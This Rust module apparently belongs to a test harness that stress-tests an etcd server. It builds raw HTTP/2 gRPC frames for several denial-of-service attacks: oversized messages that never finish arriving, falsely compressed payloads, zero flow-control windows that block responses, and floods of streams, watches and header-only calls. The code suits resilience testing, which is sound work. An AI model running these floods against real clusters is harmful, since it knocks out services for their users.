//! Attacks with valid but greedy gRPC calls: messages that never arrive in full, responses that are never read,
//! thousands of streams and watches.

use anyhow::Result;

use super::client::{Client, LARGE};
use super::frames::{
    END_STREAM, INITIAL_WINDOW, begin, field, frame, kind, message, opening, range_of, stream,
};
use super::traffic::{AttackTraffic, repeated};
use super::victim::{Port, Victim};

const WATCH: &str = "/etcdserverpb.Watch/Watch";
const RANGE: &str = "/etcdserverpb.KV/Range";
const PUT: &str = "/etcdserverpb.KV/Put";

/// Connections of each attack.
const CONNECTIONS: usize = 4;
/// Greedy streams on each connection.
const READERS: usize = 25;
/// Writes of 64 KiB that the watches have to deliver.
const CHANGES: usize = 100;

fn watch_request() -> Vec<u8> {
    field(1, &range_of(LARGE))
}

/// Messages with an announced length of 600 MiB to 4 GiB, of which only the first bytes arrive.
pub(super) async fn huge_messages(victim: &Victim) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    for len in [0x7fff_ffff_u32, 0xffff_ffff, 0x8000_0000, 600 * 1024 * 1024] {
        let mut bytes = opening(&[]);
        for index in 0..READERS {
            let prefix = [&[0], len.to_be_bytes().as_slice()].concat();
            bytes.extend(begin(stream(index), PUT));
            bytes.extend(frame(kind::DATA, 0, stream(index), &prefix));
            bytes.extend(frame(kind::DATA, 0, stream(index), &[b'x'; 16_000]));
        }
        traffic.flood(victim.connect(Port::Plain).await?, bytes, || None, false);
    }
    Ok(traffic)
}

/// Messages that are marked as compressed, although no compression was negotiated.
pub(super) async fn compressed_messages(victim: &Victim) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    for _ in 0..CONNECTIONS {
        let mut bytes = opening(&[]);
        for index in 0..READERS {
            bytes.extend(begin(stream(index), PUT));
            let content = [&[1, 0, 0, 0, 16], [0x1f; 16].as_slice()].concat();
            bytes.extend(frame(kind::DATA, END_STREAM, stream(index), &content));
        }
        traffic.flood(victim.connect(Port::Plain).await?, bytes, || None, false);
    }
    Ok(traffic)
}

/// Ranges of 1 MiB on connections whose windows are zero, so that the responses can never be sent.
pub(super) async fn deaf_ranges(victim: &Victim) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    for _ in 0..CONNECTIONS {
        let mut bytes = opening(&[(INITIAL_WINDOW, 0)]);
        for index in 0..READERS {
            bytes.extend(begin(stream(index), RANGE));
            bytes.extend(message(stream(index), END_STREAM, &range_of(LARGE)));
        }
        traffic.flood(victim.connect(Port::Plain).await?, bytes, || None, true);
    }
    Ok(traffic)
}

/// Watches on a stream each, whose windows are zero, while the watched keys change.
pub(super) async fn deaf_streams(victim: &Victim, client: &Client) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    for _ in 0..CONNECTIONS {
        let mut bytes = opening(&[(INITIAL_WINDOW, 0)]);
        for index in 0..READERS {
            bytes.extend(begin(stream(index), WATCH));
            bytes.extend(message(stream(index), 0, &watch_request()));
        }
        traffic.flood(victim.connect(Port::Plain).await?, bytes, || None, true);
    }
    change(client).await?;
    Ok(traffic)
}

/// Many watches on one stream whose responses are never read, while the watched keys change.
pub(super) async fn deaf_watches(
    victim: &Victim,
    client: &Client,
    count: usize,
) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    let mut first = opening(&[(INITIAL_WINDOW, 0)]);
    first.extend(begin(1, WATCH));
    let creation = message(1, 0, &watch_request());
    traffic.flood(victim.connect(Port::Plain).await?, first, repeated(creation, count), true);
    change(client).await?;
    Ok(traffic)
}

/// Many streams on one connection, each with a watch.
pub(super) async fn many_streams(victim: &Victim, count: usize) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    let mut next = 0;
    let pieces = move || {
        if next >= count {
            return None;
        }
        let stream = stream(next);
        next += 1;
        Some([begin(stream, WATCH), message(stream, 0, &watch_request())].concat())
    };
    traffic.flood(victim.connect(Port::Plain).await?, opening(&[]), pieces, false);
    Ok(traffic)
}

/// Calls that send their headers and nothing more.
pub(super) async fn silent_streams(victim: &Victim, count: usize) -> Result<AttackTraffic> {
    let mut traffic = AttackTraffic::default();
    let mut next = 0;
    let pieces = move || {
        (next < count).then(|| {
            next += 1;
            begin(stream(next - 1), PUT)
        })
    };
    traffic.flood(victim.connect(Port::Plain).await?, opening(&[]), pieces, false);
    Ok(traffic)
}

async fn change(client: &Client) -> Result<()> {
    for _ in 0..CHANGES {
        client.change_large().await?;
    }
    Ok(())
}
